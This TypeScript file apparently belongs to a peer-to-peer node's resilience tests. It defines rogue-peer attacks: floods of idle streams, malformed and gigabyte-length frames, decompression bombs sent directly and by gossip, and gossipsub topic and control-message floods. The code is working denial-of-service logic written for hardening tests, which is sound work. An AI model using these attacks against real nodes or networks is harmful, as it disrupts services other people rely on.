// Attackers that break the protocols: streams without end, frames that are none, control messages in floods.

import { randomBytes } from 'node:crypto';
import { deflateRawSync } from 'node:zlib';
import {
  gossipTopic,
  joinProtocol,
} from '../../../packages/node-agent/src/member/transport/protocols.ts';
import type { Attack } from './attack.ts';
import { attackEachTarget, floodStream, frameOf } from './rogueNode.ts';

/** Thousands of streams on one connection, none of which ever says anything. */
export const streams: Attack = attackEachTarget(async (rogue, target) => {
  const protocols = [joinProtocol, '/ipfs/ping/1.0.0', '/ipfs/id/1.0.0', '/nobody/speaks/this'];
  const opened = await Promise.all(
    Array.from({ length: 200 }, (_, n) => rogue.open(target, protocols[n % protocols.length])),
  );
  return opened.length;
});

/** Frames that are no messages. */
export const badFrames: Attack = attackEachTarget(async (rogue, target, signal) =>
  floodStream(await rogue.open(target), signal, (n) =>
    frameOf(Uint8Array.of(n % 3, ...randomBytes(300))),
  ),
);

const compressedZeros = deflateRawSync(new Uint8Array(8 * 1024 * 1024));

/** Eight kilobytes that inflate to eight megabytes, directly and by gossip. */
export const bombs: Attack = attackEachTarget(async (rogue, target, signal) => {
  const { gossip } = rogue.node.services;
  const topic = gossipTopic;
  return floodStream(await rogue.open(target), signal, (n) => {
    const bomb = Uint8Array.of(1, ...compressedZeros, n & 255);
    if (n % 8 === 7) void gossip.publish(topic, bomb).catch(() => {});
    return frameOf(bomb);
  });
});

/** A frame that says it is a gigabyte long. */
export const endlessFrames: Attack = attackEachTarget(async (rogue, target, signal) =>
  floodStream(await rogue.open(target), signal, (n) =>
    n === 0 ? frameOf(randomBytes(64 * 1024), 2 ** 30) : randomBytes(64 * 1024),
  ),
);

/** A field of a protobuf message: its number, and bytes. */
function field(number: number, bytes: Uint8Array): Uint8Array {
  return Uint8Array.from([(number << 3) | 2, ...frameOf(bytes)]);
}

function rpc(...fields: readonly Uint8Array[]): Uint8Array {
  return frameOf(Buffer.concat(fields));
}

const gossipProtocol = '/meshsub/1.1.0';

/** Subscribes to a new topic, again and again. */
export const topics: Attack = attackEachTarget(async (rogue, target, signal) =>
  floodStream(await rogue.open(target, gossipProtocol), signal, () =>
    rpc(
      ...Array.from({ length: 16 }, () =>
        field(1, Buffer.concat([Buffer.of(8, 1), field(2, randomBytes(60))])),
      ),
    ),
  ),
);

/** Advertises and requests messages that do not exist, and grafts and prunes in turn. */
export const control: Attack = attackEachTarget(async (rogue, target, signal) => {
  const topic = Buffer.from(gossipTopic);
  return floodStream(await rogue.open(target, gossipProtocol), signal, () => {
    const ids = Array.from({ length: 500 }, () => field(2, randomBytes(20)));
    const wantedIds = Array.from({ length: 500 }, () => field(1, randomBytes(20)));
    const topicField = field(1, topic);
    return rpc(
      field(
        3,
        Buffer.concat([
          field(1, Buffer.concat([topicField, ...ids])),
          field(2, Buffer.concat(wantedIds)),
          field(3, topicField),
          field(4, topicField),
        ]),
      ),
    );
  });
});
